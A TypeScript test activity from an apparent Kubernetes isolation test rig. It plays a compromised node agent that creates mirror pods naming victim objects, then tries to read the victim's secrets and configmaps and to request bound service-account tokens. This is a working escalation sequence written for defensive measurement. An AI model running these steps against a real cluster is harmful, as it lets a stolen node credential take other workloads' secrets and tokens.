// The stolen agent names the victim's objects in the fields of mirror pods, and then asks for what such a pod would need.
import { pod } from '../../../../daemon/apimachinery/testing/objects.ts';
import { isSuccess } from '../caller.ts';
import { pathOf, resourceOf } from '../discovery.ts';
import { demoImage, markerName, victim } from '../markers.ts';
import type { Activity } from '../rig.ts';
import { acceptedWith, describeChange, fieldsOf } from '../schemas.ts';
import { ownPod } from '../thief.ts';

const drivers = '/apis/storage.k8s.io/v1/csidrivers';
/** Only the pods that use the CSI driver have a right to tokens for it. */
const audience = 'marker.isolation.test';

export const createMirrorPods: Activity = async ({ api, cluster, findings, thief }, step) => {
  const { admin, stolen } = cluster;
  if ((await admin.find(`${drivers}/${markerName}`)) === undefined)
    await admin.must('POST', drivers, { metadata: { name: markerName }, spec: { tokenRequests: [{ audience }] } });
  const resource = resourceOf(api, 'Pod');
  const fields = fieldsOf(api, resource).filter(({ type, keys }) => type === 'string' && keys[0] === 'spec');
  const { uid } = (await admin.get(`/api/v1/nodes/${stolen.name}`)).metadata;
  const metadata = {
    annotations: { 'kubernetes.io/config.mirror': 'x' },
    ownerReferences: [{ apiVersion: 'v1', kind: 'Node', name: stolen.name, uid, controller: true }],
  };
  const cards = step.deal('fields', fields, 100);
  for (const namespace of [victim, ownPod.namespace]) {
    const target = { api, resource, path: pathOf(resource, namespace) };
    let body = pod('mirror', { image: demoImage, nodeName: stolen.name }, { ...metadata, namespace });
    const changes: string[] = [];
    for (const { item: field } of cards) {
      const accepted = await acceptedWith(thief.node, target, body, { field, value: markerName });
      if (accepted !== undefined) changes.push(describeChange({ field, value: markerName }));
      body = accepted ?? body;
    }
    step.sent.push({ changes, object: body });
    await thief.node.must('POST', target.path, body);
    findings.count('mirror pods were created');
    try {
      for (const plural of ['secrets', 'configmaps'])
        await thief.node.send({ path: `/api/v1/namespaces/${victim}/${plural}/${markerName}` });
      const bound = await admin.get(`${target.path}/mirror`);
      const boundObjectRef = { apiVersion: 'v1', kind: 'Pod', name: bound.metadata.name, uid: bound.metadata.uid };
      for (const account of ['default', markerName])
        for (const audiences of namespace === victim ? [[], [audience]] : [[audience]]) {
          const path = `/api/v1/namespaces/${namespace}/serviceaccounts/${account}/token`;
          const request = { method: 'POST', path, body: { spec: { audiences, boundObjectRef } } };
          if (isSuccess(await thief.node.send(request)))
            findings.add('marker read', `a mirror pod gave the agent a token of ${namespace}/${account}`, {
              request,
              changes,
            });
        }
    } finally {
      await admin.remove(`${target.path}/mirror`);
    }
  }
};
